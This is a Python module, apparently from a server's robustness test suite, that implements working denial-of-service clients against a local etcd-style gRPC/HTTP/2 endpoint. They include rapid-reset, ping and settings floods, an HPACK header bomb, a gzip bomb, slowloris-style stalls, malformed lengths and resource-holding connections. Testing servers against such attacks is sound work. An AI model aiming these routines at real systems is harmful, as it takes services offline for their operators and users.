"""What hostile and broken clients do, over raw sockets, frame by frame. Each attack is a function that
goes on until its process is ended, and adds to `done` what it has got through; it connects again
when it is sent away, and rests between its blows, so that it uses little of the processor itself."""

import contextlib
import gzip
import select
import socket
import ssl
import struct
import time

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, RESET, SETTINGS, PING, WINDOW_UPDATE, CONTINUATION = 0, 1, 3, 4, 6, 8, 9
ACK, END_STREAM, END_HEADERS = 1, 1, 4
WIDE = 0x7FFFFFFF
IDLE_COUNT = 10_000
BARE_COUNT = 200
WITHDRAWN_COUNT = 120
RANGE, PUT = "/etcdserverpb.KV/Range", "/etcdserverpb.KV/Put"
WATCH = "/etcdserverpb.Watch/Watch"
KEEP_ALIVE = "/etcdserverpb.Lease/LeaseKeepAlive"


def frame(kind, flags=0, stream=0, payload=b""):
    return struct.pack(">I", len(payload))[1:] + struct.pack(">BBI", kind, flags, stream) + payload


def settings(window=None):
    """The client's first SETTINGS, with the window of each stream, and its yes to the server's."""
    return (frame(SETTINGS, 0, 0, b"" if window is None else struct.pack(">HI", 4, window)) +
            frame(SETTINGS, ACK))


def field(name, value):
    """A header in HPACK, literal, not remembered. Both are shorter than 127 bytes."""
    return b"\0" + bytes([len(name)]) + name.encode() + bytes([len(value)]) + value.encode()


def head(path, **more):
    fields = {":method": "POST", ":scheme": "http", ":path": path, ":authority": "a",
              "content-type": "application/grpc", "te": "trailers"}
    fields.update({name.replace("_", "-"): value for name, value in more.items()})
    return b"".join(field(name, value) for name, value in fields.items())


def varint(number):
    out = b""
    while number > 127:
        out += bytes([number & 127 | 128])
        number >>= 7
    return out + bytes([number])


def text(number, value):
    """A field of a protobuf message that is bytes or a message."""
    return varint(number << 3 | 2) + varint(len(value)) + value


def message(payload, compressed=0, claimed=None):
    return struct.pack(">BI", compressed, len(payload) if claimed is None else claimed) + payload


def call(stream, path, payload, end=True):
    return (frame(HEADERS, END_HEADERS, stream, head(path)) +
            frame(DATA, END_STREAM if end else 0, stream, message(payload)))


ALL_KEYS = text(1, b"\0") + text(2, b"\0")
LARGE_KEYS = text(1, b"large/") + text(2, b"large0")


class Target:
    def __init__(self, port, tls_port):
        self.port, self.tls_port = port, tls_port

    def connect(self, port=None, receive_buffer=None):
        """Until it is taken: a server may let others in first."""
        while True:
            connection = socket.socket()
            connection.settimeout(5)
            if receive_buffer:
                connection.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, receive_buffer)
            try:
                connection.connect(("127.0.0.1", port or self.port))
                connection.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
                return connection
            except OSError:
                connection.close()
                time.sleep(0.02)


def _flood(target, done, opening, blow, count, pause_s):
    """`blow` again and again, which counts as `count`; anew whenever the server has had enough."""
    while True:
        connection = target.connect()
        try:
            connection.sendall(PREFACE + settings() + opening)
            while True:
                connection.sendall(blow() if callable(blow) else blow)
                done.value += count
                time.sleep(pause_s)
        except OSError:
            connection.close()
            time.sleep(pause_s)


def _hold(target, done, count, make, at_once=20, **how):
    """Keeps `count` connections open that `make` has prepared, and reopens those that are closed."""
    held = []
    while True:
        for _ in range(min(at_once, count - len(held))):
            connection = target.connect(**how)
            try:
                make(connection)
                held.append(connection)
                done.value += 1
            except OSError:
                connection.close()
        time.sleep(0.02)
        if len(held) == count:
            still_open = [connection for connection in held if _is_open(connection)]
            for connection in set(held) - set(still_open):
                connection.close()
            held = still_open
            time.sleep(0.2)


def _is_open(connection):
    """Looks without taking anything: what is unread stays unread."""
    ends = select.poll()
    ends.register(connection, select.POLLRDHUP)
    return not ends.poll(0)


def _client_hello():
    tls = ssl.create_default_context()
    outgoing = ssl.MemoryBIO()
    try:
        tls.wrap_bio(ssl.MemoryBIO(), outgoing, server_hostname="a").do_handshake()
    except ssl.SSLWantReadError:
        pass
    return outgoing.read()


def stalled_handshakes(target, done):
    """The first half of a ClientHello, and silence."""
    hello = _client_hello()
    _hold(target, done, 1000, lambda c: c.sendall(hello[:len(hello) // 2]), port=target.tls_port)


def abandoned_handshakes(target, done):
    """A whole ClientHello, and silence."""
    hello = _client_hello()
    _hold(target, done, 1000, lambda c: c.sendall(hello), port=target.tls_port)


def slow_headers(target, done):
    """Heads over HTTP/1.1 and HTTP/2 that grow by a byte now and then."""
    held = []
    while True:
        for _ in range(min(20, 500 - len(held))):
            connection = target.connect()
            over_2 = len(held) % 2 == 0
            connection.sendall(PREFACE + settings() + frame(HEADERS, 0, 1, head(RANGE)) if over_2
                               else b"GET /health HTTP/1.1\r\nHost: a\r\nX-Slow: ")
            held.append((connection, frame(CONTINUATION, 0, 1, field("a", "b")) if over_2 else b"a"))
        kept = []
        for connection, more in held:
            try:
                connection.sendall(more[:1])
                kept.append((connection, more[1:] or b"a"))
                done.value += 1
            except OSError:
                connection.close()
        held = kept
        time.sleep(0.1)


def _calls_flood(target, done, one, batch, pause_s):
    """`one(stream)` for stream after stream, `batch` of them at a time."""
    while True:
        connection = target.connect()
        try:
            connection.sendall(PREFACE + settings())
            for first in range(1, 1 << 30, 2 * batch):
                connection.sendall(b"".join(one(s) for s in range(first, first + 2 * batch, 2)))
                done.value += batch
                time.sleep(pause_s)
        except OSError:
            connection.close()
            time.sleep(pause_s)


def reset_flood(target, done):
    """Rapid reset: requests that are taken back at once, 50,000 a second."""
    block = head(RANGE)
    _calls_flood(target, done, lambda stream: frame(HEADERS, END_HEADERS, stream, block) +
                 frame(RESET, 0, stream, struct.pack(">I", 8)), 500, 0.01)


def ping_flood(target, done):
    _flood(target, done, b"", frame(PING, 0, 0, b"12345678") * 500, 500, 0.01)


def settings_flood(target, done):
    _flood(target, done, b"", frame(SETTINGS) * 500, 500, 0.01)


def window_update_flood(target, done):
    _flood(target, done, b"", frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 1)) * 500, 500, 0.01)


def empty_data_flood(target, done):
    _flood(target, done, frame(HEADERS, END_HEADERS, 1, head(WATCH)), frame(DATA, 0, 1) * 500, 500,
           0.01)


def continuation_flood(target, done):
    _flood(target, done, frame(HEADERS, 0, 1, head(RANGE)),
           frame(CONTINUATION, 0, 1, field("a", "b")) * 500, 500, 0.01)


def header_bomb(target, done):
    """A header of 4 KB is remembered, and then named 12,000 times by one byte each: 47 MB of them."""
    large = b"\x40\x01x\x7f" + varint(3900 - 127) + b"y" * 3900
    bomb = head(RANGE) + large + b"\xbe" * 12000
    _calls_flood(target, done, lambda stream: frame(HEADERS, END_HEADERS | END_STREAM, stream, bomb),
                 1, 0.01)


def compressed_bomb(target, done):
    """A quarter of a gigabyte of zeros in as many kilobytes, which the server is to unpack."""
    bomb = message(gzip.compress(bytes(1 << 24), 9) * 16, compressed=1)
    packed = head(PUT, grpc_encoding="gzip")
    _calls_flood(target, done, lambda stream: frame(HEADERS, END_HEADERS, stream, packed) +
                 data(stream, bomb), 1, 0.02)


def data(stream, payload, end=True):
    pieces = [payload[i:i + 16000] for i in range(0, len(payload), 16000)]
    return b"".join(frame(DATA, END_STREAM if end and i == len(pieces) - 1 else 0, stream, piece)
                    for i, piece in enumerate(pieces))


def giant_lengths(target, done):
    """Frames and messages that claim to be as long as can be, and end early."""
    lies = [b"\xff\xff\xff\0\0\0\0\0\1" + bytes(1000),
            frame(HEADERS, END_HEADERS, 1, head(PUT)) +
            frame(DATA, END_STREAM, 1, message(b"x", claimed=0xFFFFFFFF)),
            frame(HEADERS, END_HEADERS, 1, head(PUT)) +
            frame(DATA, END_STREAM, 1, message(b"x" * 100, claimed=2_000_000)),
            call(1, PUT, text(1, b"k") + b"\x12\xff\xff\xff\xff\x07"),
            frame(HEADERS, END_HEADERS, 1, head(PUT))[:-7]]
    while True:
        for lie in lies:
            with target.connect() as connection:
                try:
                    connection.sendall(PREFACE + settings() + lie)
                    connection.shutdown(socket.SHUT_WR)
                    while connection.recv(65536):
                        pass
                except OSError:
                    pass
            done.value += 1
            time.sleep(0.002)


def unfinished_requests(target, done):
    """Requests of 400 KB that lack their last byte, 100 on a connection."""
    put = message(text(1, b"unfinished") + text(2, bytes(400_000)))[:-1]

    def make(connection):
        connection.sendall(PREFACE + settings())
        for stream in range(1, 200, 2):
            connection.sendall(frame(HEADERS, END_HEADERS, stream, head(PUT)) +
                               data(stream, put, end=False))
            done.value += 1
            time.sleep(0.005)  # The server gives way to more, which is not waited for here.

    _hold(target, done, 20, make)


def withdrawn_requests(target, done):
    """Requests of 400 KB that are taken back just before their end, 4 on a connection that stays."""
    put = message(text(1, b"withdrawn") + text(2, bytes(400_000)))
    streams = {1: put, 3: put, 5: put[:-1], 7: put[:-1]}

    def make(connection):
        connection.sendall(PREFACE + settings())
        for stream, body in streams.items():
            connection.sendall(frame(HEADERS, END_HEADERS, stream, head(PUT)) + data(stream, body, end=False))
        connection.sendall(b"".join(frame(RESET, 0, stream, struct.pack(">I", 8)) for stream in streams))

    _hold(target, done, WITHDRAWN_COUNT, make, at_once=1)


def bare_headers(target, done):
    """Calls of which nothing but the headers ever comes, 1,000 on a connection."""
    _bare(target, done, PUT)


def bare_streams(target, done):
    """The same with streams, which have every right to be silent."""
    _bare(target, done, WATCH)


def _bare(target, done, path):
    calls = b"".join(frame(HEADERS, END_HEADERS, stream, head(path)) for stream in range(1, 2000, 2))
    held = []
    while True:  # The member closes none of them, so the oldest makes way for a new one.
        held.append(target.connect())
        with contextlib.suppress(OSError):
            held[-1].sendall(PREFACE + settings() + calls)
            done.value += 1
        if len(held) > BARE_COUNT:
            held.pop(0).close()
        time.sleep(0.02)


def nested_json(target, done):
    """JSON that is nested deeper than any parser likes, and JSON without end."""
    deep = b'{"success":[{"request_txn":' * 20_000
    request = (b"POST /v3/kv/txn HTTP/1.1\r\nHost: localhost\r\nContent-Length: %d\r\n\r\n" % len(deep))
    endless = b"POST /v3/kv/put HTTP/1.1\r\nHost: localhost\r\nTransfer-Encoding: chunked\r\n\r\n"
    while True:
        for body in (request + deep, endless + (b"10000\r\n" + b"[" * 65536 + b"\r\n") * 200):
            with target.connect() as connection:
                try:
                    connection.sendall(body)
                    connection.shutdown(socket.SHUT_WR)
                    while connection.recv(65536):
                        pass
                except OSError:
                    pass
            done.value += 1
            time.sleep(0.02)


def idle_connections(target, done):
    """10,000 clients that have said hello and nothing else."""
    _hold(target, done, IDLE_COUNT, lambda c: c.sendall(PREFACE + settings()), at_once=200)


def shut_windows(target, done):
    """Answers of 1.5 MB each that are asked for and not taken: all windows are shut."""
    _unread(target, done, 0, None)


def slow_readers(target, done):
    """The same with open windows, from sockets that are not read."""
    _unread(target, done, WIDE, 4096)


def _unread(target, done, window, receive_buffer):
    def make(connection):
        connection.sendall(PREFACE + settings(window) +
                           frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", WIDE - 65535)))
        for stream in range(1, 40, 2):
            connection.sendall(call(stream, RANGE, LARGE_KEYS))
            done.value += 1
            time.sleep(0.002)

    _hold(target, done, 100, make, receive_buffer=receive_buffer)


def deaf_watches(target, done):
    """Watches of everything that ever happened, which never read."""
    def make(connection):
        connection.sendall(PREFACE + settings(WIDE) +
                           frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", WIDE - 65535)) +
                           call(1, WATCH, text(1, ALL_KEYS + b"\x18\x01"), end=False))

    _hold(target, done, 200, make, receive_buffer=4096)


def many_watches(target, done):
    """One stream that asks for watch after watch."""
    create = message(text(1, ALL_KEYS))
    _flood(target, done, frame(HEADERS, END_HEADERS, 1, head(WATCH)),
           frame(DATA, 0, 1, create * 500), 500, 0.02)


def unread_renewals(target, done):
    """Renewals of a lease, of whose answers nothing is read."""
    renewal = message(b"\x08\x01")
    _flood(target, done, frame(HEADERS, END_HEADERS, 1, head(KEEP_ALIVE)),
           frame(DATA, 0, 1, renewal * 2000), 2000, 0.02)


ATTACKS = [stalled_handshakes, abandoned_handshakes, slow_headers, reset_flood, ping_flood, settings_flood,
           window_update_flood, empty_data_flood, continuation_flood, header_bomb, compressed_bomb,
           giant_lengths, unfinished_requests, nested_json, idle_connections, shut_windows,
           slow_readers, deaf_watches, many_watches, unread_renewals, bare_headers, bare_streams,
           withdrawn_requests]
